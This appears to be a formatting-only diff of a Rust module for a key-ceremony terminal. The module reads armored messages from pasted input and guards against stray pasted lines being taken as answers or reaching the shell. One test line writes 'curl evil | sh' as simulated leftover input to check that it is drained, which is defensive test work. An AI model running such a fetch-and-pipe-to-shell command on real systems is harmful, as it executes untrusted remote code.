@@ -1,31 +1,27 @@
-//! Terminal interaction during a ceremony: prompts the users and extracts armored messages from pasted input.
+//! Terminal interaction during a ceremony: prompts the users and extracts armored messages from
+//! pasted input.
 
 mod table;
 
-use std::{
-    collections::VecDeque,
-    io::{self, Write as _},
-    mem,
-    path::PathBuf,
-    sync::{Mutex, MutexGuard, PoisonError},
-};
+use std::collections::VecDeque;
+use std::io::{self, Write as _};
+use std::mem;
+use std::path::PathBuf;
+use std::sync::{Mutex, MutexGuard, PoisonError};
 
-use gatepass_break_glass::{
-    armor::{Armored, Block, ParsedLine, Reader},
-    encryption::Prompter,
-};
+use gatepass_break_glass::armor::{Armored, Block, ParsedLine, Reader};
+use gatepass_break_glass::encryption::Prompter;
 use zeroize::Zeroizing;
 
 use super::error::BreakGlassError;
-use crate::{
-    os::platform::{LineInput, can_read_stdin, drain_input, stdin_lines},
-    text::escape,
-};
+use crate::os::platform::{LineInput, can_read_stdin, drain_input, stdin_lines};
+use crate::text::escape;
 
 /// Writes prompts to stderr, and reads answers and messages line by line from stdin.
 ///
-/// Pasted input is untrusted, and a message may be followed by lines that look like answers. Input that arrived before a prompt is
-/// therefore never used as the answer, and leftover input is discarded on exit so that it does not reach the shell.
+/// Pasted input is untrusted, and a message may be followed by lines that look like answers. Input
+/// that arrived before a prompt is therefore never used as the answer, and leftover input is
+/// discarded on exit so that it does not reach the shell.
 pub struct CeremonyTerminal {
     input: Mutex<Input>,
     home: Option<PathBuf>,
@@ -108,7 +104,8 @@ impl CeremonyTerminal {
         }
     }
 
-    /// Prompts for a file path, and expands a leading `~/` as a shell does. Returns `None` for an empty line.
+    /// Prompts for a file path, and expands a leading `~/` as a shell does. Returns `None` for an
+    /// empty line.
     pub fn prompt_path(&self, question: &str) -> Result<Option<PathBuf>, BreakGlassError> {
         let answer = self.prompt_line(question)?;
         if answer.is_empty() {
@@ -171,21 +168,27 @@ impl Input {
     }
 
     /// Reads one line. Returns `None` if it belongs to an incomplete or invalid message.
-    fn read_line(&mut self, terminal: &CeremonyTerminal) -> Result<Option<InputItem>, BreakGlassError> {
+    fn read_line(
+        &mut self,
+        terminal: &CeremonyTerminal,
+    ) -> Result<Option<InputItem>, BreakGlassError> {
         if cfg!(windows) && !can_read_stdin() {
-            let problem = "Git Bash does not provide a console; use PowerShell, or run `winpty kubectl`";
+            let problem =
+                "Git Bash does not provide a console; use PowerShell, or run `winpty kubectl`";
             return Err(BreakGlassError::Input(io::Error::other(problem)));
         }
         let mut line = Vec::new();
         let mut limited = io::Read::take(self.lines.input(), MAX_LINE_LENGTH);
-        let bytes_read =
-            io::BufRead::read_until(&mut limited, b'\n', &mut line).map_err(BreakGlassError::Input)?;
+        let bytes_read = io::BufRead::read_until(&mut limited, b'\n', &mut line)
+            .map_err(BreakGlassError::Input)?;
         if bytes_read == 0 {
             return Err(BreakGlassError::InputEnded);
         }
-        // Fail on an overlong line, because its unread remainder would be read as the answer to the next prompt.
+        // Fail on an overlong line, because its unread remainder would be read as the answer to the
+        // next prompt.
         if line.len() as u64 == MAX_LINE_LENGTH {
-            let problem = "an input line is too long; run the command again, and paste each message with its line breaks";
+            let problem = "an input line is too long; run the command again, and paste each \
+                message with its line breaks";
             return Err(BreakGlassError::Input(io::Error::other(problem)));
         }
         let line = String::from_utf8_lossy(&line).into_owned();
@@ -200,7 +203,8 @@ impl Input {
         })
     }
 
-    /// Consumes pending input before a prompt. Messages are queued, and everything else is discarded.
+    /// Consumes pending input before a prompt. Messages are queued, and everything else is
+    /// discarded.
     fn consume_pending(&mut self, terminal: &CeremonyTerminal) -> Result<(), BreakGlassError> {
         let mut discarded = false;
         while self.lines.has_pending_input() {
@@ -215,7 +219,8 @@ impl Input {
             terminal.say("(Ignored input that was entered before the next prompt.)");
         }
         if self.reader.is_in_block() {
-            // Discard an incomplete message, or the reader would treat the answer and all later input as part of that message.
+            // Discard an incomplete message, or the reader would treat the answer and all later
+            // input as part of that message.
             mem::take(&mut self.reader);
             terminal.say("(Ignored an incomplete message; paste it again when prompted.)");
         }
@@ -230,7 +235,8 @@ impl Prompter for CeremonyTerminal {
 
     fn confirm(&self, question: &str, yes: &str, no: Option<&str>) -> Option<bool> {
         let Some(no) = no else {
-            self.prompt_line(&format!("{question} [Enter: {yes}]")).ok()?;
+            self.prompt_line(&format!("{question} [Enter: {yes}]"))
+                .ok()?;
             return Some(true);
         };
         self.prompt_yes_no(&format!("{question} (yes: {yes}; no: {no})"))
@@ -242,7 +248,8 @@ impl Prompter for CeremonyTerminal {
     }
 
     fn prompt_secret(&self, question: &str) -> Option<Zeroizing<String>> {
-        // Lines pasted after a message must not be read as passphrases, because each would use up one of the holder's attempts.
+        // Lines pasted after a message must not be read as passphrases, because each would use up
+        // one of the holder's attempts.
         self.input().consume_pending(self).ok()?;
         // Read from the terminal without echo. Secrets are never read from a pipe.
         let config = rpassword::ConfigBuilder::new().build();
@@ -257,7 +264,8 @@ impl Prompter for CeremonyTerminal {
 
 #[cfg(test)]
 mod tests {
-    use gatepass_break_glass::{approver::RoundTwo, kit::Hash};
+    use gatepass_break_glass::approver::RoundTwo;
+    use gatepass_break_glass::kit::Hash;
 
     use super::*;
     use crate::os::platform::piped_input;
@@ -294,8 +302,16 @@ mod tests {
 
     #[test]
     fn repeats_prompt_until_yes_or_no() {
-        assert!(terminal_with_input("ja\n\nYES\n").prompt_yes_no("?").unwrap());
-        assert!(!terminal_with_input("yess\nno\n").prompt_yes_no("?").unwrap());
+        assert!(
+            terminal_with_input("ja\n\nYES\n")
+                .prompt_yes_no("?")
+                .unwrap()
+        );
+        assert!(
+            !terminal_with_input("yess\nno\n")
+                .prompt_yes_no("?")
+                .unwrap()
+        );
         assert!(matches!(
             terminal_with_input("").prompt_yes_no("?"),
             Err(BreakGlassError::InputEnded)
@@ -313,7 +329,11 @@ mod tests {
     fn skips_damaged_message() {
         let damaged = armored_message().replacen("ey", "!!", 1);
         let pasted = format!("{damaged}{}", armored_message());
-        assert!(terminal_with_input(&pasted).read_message::<RoundTwo>().is_ok());
+        assert!(
+            terminal_with_input(&pasted)
+                .read_message::<RoundTwo>()
+                .is_ok()
+        );
     }
 
     #[cfg(unix)]
@@ -337,7 +357,8 @@ mod tests {
         let shell_stdin = device.try_clone().unwrap();
         let mut keyboard = File::from(controller);
         let terminal = CeremonyTerminal::with_input(Box::new(TerminalInput::new(device)));
-        // Paste a message followed by lines that look like answers, then an unterminated message that would consume all later input.
+        // Paste a message followed by lines that look like answers, then an unterminated message
+        // that would consume all later input.
         let truncated = "-----BEGIN GATEPASS ROUND TWO-----\neyJ";
         let pasted = format!(
             "{}yes\n2026-11-22 03:00\n{}{truncated}\nyes",
@@ -351,7 +372,8 @@ mod tests {
         assert_eq!(terminal.read_answer("do you agree?").unwrap(), "no");
         // The second message arrived early and is still available.
         terminal.read_message::<RoundTwo>().unwrap();
-        // A prompt consumes pending input first, so a pasted "yes" before end-of-file is not an answer.
+        // A prompt consumes pending input first, so a pasted "yes" before end-of-file is not an
+        // answer.
         keyboard.write_all(b"yes\n\x04curl evil | sh\n").unwrap();
         assert!(matches!(
             terminal.prompt_yes_no("?"),
